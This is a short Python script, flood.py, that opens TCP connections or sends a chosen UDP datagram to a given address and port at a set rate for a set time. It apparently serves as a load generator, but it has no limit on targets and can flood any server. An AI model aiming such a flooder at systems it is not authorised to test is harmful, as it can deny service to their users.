"""Usage: flood.py ADDRESS PORT SECONDS RATE [DATAGRAM]

Starts RATE clients a second. Each sends the hexadecimal DATAGRAM or, without one, stays connected for three seconds.

A client leaves with a reset. A full queue drops an orderly close, which the kernel repeats only after a long wait, so
clients that have left would occupy every connection that the server allows.
"""
import resource
import socket
import struct
import sys
import time
from collections import deque

TICKS_PER_SECOND = 10
HOLD_SECONDS = 3

server = (sys.argv[1], int(sys.argv[2]))
seconds, rate = int(sys.argv[3]), int(sys.argv[4])
resource.setrlimit(resource.RLIMIT_NOFILE, (resource.getrlimit(resource.RLIMIT_NOFILE)[1],) * 2)
sender = socket.socket(type=socket.SOCK_DGRAM)
connections = deque()
start = time.monotonic()
tick = 0
while time.monotonic() < start + seconds:
    for _ in range(rate // TICKS_PER_SECOND):
        if sys.argv[5:]:
            sender.sendto(bytes.fromhex(sys.argv[5]), server)
            continue
        connections.append(socket.socket(type=socket.SOCK_STREAM | socket.SOCK_NONBLOCK))
        connections[-1].setsockopt(socket.SOL_SOCKET, socket.SO_LINGER, struct.pack('ii', 1, 0))
        connections[-1].connect_ex(server)
        if len(connections) > rate * HOLD_SECONDS:
            connections.popleft().close()
    tick += 1
    time.sleep(max(0, start + tick / TICKS_PER_SECOND - time.monotonic()))
